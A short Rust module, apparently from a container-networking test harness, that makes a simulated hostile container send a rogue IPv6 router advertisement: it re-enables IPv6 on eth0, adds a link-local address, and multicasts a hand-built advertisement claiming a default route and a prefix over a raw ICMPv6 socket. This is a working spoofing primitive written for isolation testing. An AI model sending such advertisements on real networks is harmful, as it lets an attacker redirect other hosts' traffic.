//! A rogue IPv6 router advertisement (RFC 4861 section 4.2), as a hostile container would send it.

use std::net::{Ipv6Addr, SocketAddrV6};
use std::os::fd::AsRawFd;

use anyhow::{Context, Result};
use nix::net::if_::if_nametoindex;
use nix::sys::socket::{
    AddressFamily, MsgFlags, SockFlag, SockProtocol, SockType, SockaddrIn6, sendto, setsockopt,
    socket, sockopt,
};

use crate::netns::Netns;

/// Advertises a default route and the prefix 2001:db8:bad::/64 from `eth0` to the all-nodes group.
///
/// # Errors
/// When the namespace has no `eth0`, or the kernel refuses.
pub fn advertise(from: &Netns) -> Result<()> {
    // Sending needs a link-local address, which root in a container can always add.
    from.run(|| {
        Ok(std::fs::write(
            "/proc/thread-self/root/proc/sys/net/ipv6/conf/eth0/disable_ipv6",
            "0",
        )?)
    })
    .ok();
    from.ip("-6 addr replace fe80::bad/64 dev eth0 nodad")?;
    from.run(|| {
        let index = if_nametoindex("eth0").context("no eth0")?;
        let fd = socket(
            AddressFamily::Inet6,
            SockType::Raw,
            SockFlag::SOCK_CLOEXEC,
            SockProtocol::IcmpV6,
        )?;
        setsockopt(&fd, sockopt::Ipv6MulticastHops, &255)?;
        let all_nodes = Ipv6Addr::new(0xff02, 0, 0, 0, 0, 0, 0, 1);
        let to = SockaddrIn6::from(SocketAddrV6::new(all_nodes, 0, 0, index));
        sendto(fd.as_raw_fd(), &message(), &to, MsgFlags::empty())
            .context("cannot send the advertisement")?;
        Ok(())
    })
}

/// Type 134, hop limit 64, lifetime 1800 s; then a prefix option (on-link, autonomous), both
/// lifetimes an hour. The kernel fills in the checksum.
fn message() -> Vec<u8> {
    let mut bytes = vec![134, 0, 0, 0, 64, 0, 0x07, 0x08, 0, 0, 0, 0, 0, 0, 0, 0];
    bytes.extend([
        3, 4, 64, 0xc0, 0, 0, 0x0e, 0x10, 0, 0, 0x0e, 0x10, 0, 0, 0, 0,
    ]);
    bytes.extend(Ipv6Addr::new(0x2001, 0x0db8, 0x0bad, 0, 0, 0, 0, 0).octets());
    bytes
}
